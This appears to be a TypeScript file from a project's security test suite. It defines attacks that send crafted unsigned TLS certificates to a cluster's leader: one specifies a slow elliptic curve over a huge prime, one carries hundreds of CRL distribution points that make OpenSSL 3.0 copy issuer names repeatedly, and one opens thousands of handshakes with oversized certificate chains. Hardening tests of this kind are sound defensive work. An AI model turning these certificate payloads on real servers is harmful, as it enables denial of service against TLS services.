import { generateKeyPairSync } from 'node:crypto'
import { once } from 'node:events'
import { connect, createSecureContext, type SecureContext } from 'node:tls'
import { toPem } from '../../../src/platform/tls/certificate-signatures.js'
import { CredentialFiles } from '../../../src/platform/tls/credential-files.js'
import type { Attack } from '../attack.js'
import { openSocket } from '../raw-http2.js'
import { der, hex, sequence, unsignedCertificate } from '../raw-tls.js'

const CERTIFICATES = 4
/** With more, the certificate would be refused for its size. */
const ISSUER_ATTRIBUTES = 190
const DISTRIBUTION_POINTS = 675
/** 15 × 2^654 + 1. A square root modulo such a prime takes very long, and a compressed point needs one. */
const PRIME = hex(((15n << 654n) + 1n).toString(16).padStart(166, '0'))
const POINT = hex(`02${'07'.padStart(2 * PRIME.length, '0')}`)

export const attack: Attack = {
  summary:
    'handshakes at each port of the leader, with unsigned certificates that define a slow curve, or have slow extensions',
  isSecure: true,
  run: async (cluster) => {
    for (const secureContext of [withSlowKeys(cluster.tls!), withSlowExtension()])
      for (const addresses of [cluster.clientAddresses, cluster.adminAddresses, cluster.peerAddresses]) {
        const socket = await openSocket(addresses[(await cluster.leader()).id - 1]!)
        const tls = connect({ socket, secureContext, rejectUnauthorized: false }).resume()
        await once(tls, 'close', { signal: AbortSignal.timeout(5_000) }).catch(() => tls.destroy())
      }
    return {}
  },
}

const HANDSHAKES = 3_200
const AT_ONCE = 8

export const extraCertificates: Attack = {
  summary: `${HANDSHAKES} handshakes with a valid certificate, and ${CERTIFICATES} unsigned ones with long names after it`,
  isSecure: true,
  run: async (cluster) => {
    const address = cluster.clientAddress((await cluster.leader()).id)
    const secureContext = withExtraCertificates(cluster.tls!)
    let accepted = 0
    const shakeHands = async (): Promise<void> => {
      for (let k = 0; k < HANDSHAKES / AT_ONCE; k++) {
        const socket = await openSocket(address)
        const tls = connect({ socket, secureContext, rejectUnauthorized: false, ALPNProtocols: ['h2'] })
        tls.setTimeout(3_000, () => tls.destroy()).on('error', () => undefined)
        // The server speaks first in HTTP/2.
        tls.once('data', () => {
          accepted++
          tls.destroy()
        })
        await new Promise((resolve) => tls.once('close', resolve))
      }
    }
    await Promise.all(Array.from({ length: AT_ONCE }, shakeHands))
    return { accepted }
  },
}

function withExtraCertificates(directory: string): SecureContext {
  const { cert, key } = new CredentialFiles(directory).current()
  const { publicKey } = generateKeyPairSync('ec', { namedCurve: 'P-256' })
  const attribute = der(0x31, sequence(hex('0603550403'), der(0x14, Buffer.alloc(26, 0xe9))))
  const issuer = sequence(...Array<Buffer>(24).fill(attribute))
  const extra = toPem(unsignedCertificate(publicKey.export({ type: 'spki', format: 'der' }), issuer))
  return createSecureContext({ cert: `${cert}\n${extra.repeat(CERTIFICATES)}`, key, ecdhCurve: 'X25519' })
}

export function withSlowKeys(directory: string): SecureContext {
  // The attacker only needs some key for its first certificate.
  const { cert, key } = new CredentialFiles(directory).current()
  const slow = toPem(unsignedCertificate(slowKey()))
  return createSecureContext({ cert: `${cert}\n${slow.repeat(CERTIFICATES)}`, key })
}

/** OpenSSL 3.0 copies the name of the issuer for each CRL distribution point that is relative to it: RFC 5280, section 4.2.1.13. */
export function withSlowExtension(): SecureContext {
  const { publicKey, privateKey } = generateKeyPairSync('ed25519')
  const issuer = sequence(der(0x31, hex('300506012a0c00'.repeat(ISSUER_ATTRIBUTES))))
  const points = sequence(
    hex('0603551d1f'),
    der(4, sequence(hex('3004a002a100'.repeat(DISTRIBUTION_POINTS)))),
  )
  const certificate = unsignedCertificate(publicKey.export({ type: 'spki', format: 'der' }), issuer, points)
  const key = privateKey.export({ type: 'pkcs8', format: 'pem' })
  // With the shortest hello, all of it fits into a handshake.
  return createSecureContext({ cert: toPem(certificate), key, ecdhCurve: 'X25519' })
}

/** With the parameters of SEC 1, section C.2. */
function slowKey(): Buffer {
  const [one, order] = [hex('020101'), der(2, hex('1'.padEnd(64, '0')))]
  const field = sequence(hex('06072a8648ce3d0101'), der(2, PRIME))
  const curve = sequence(one, field, sequence(hex('040101040101')), der(4, POINT), order, one)
  return sequence(sequence(hex('06072a8648ce3d0201'), curve), der(3, hex('00'), POINT))
}
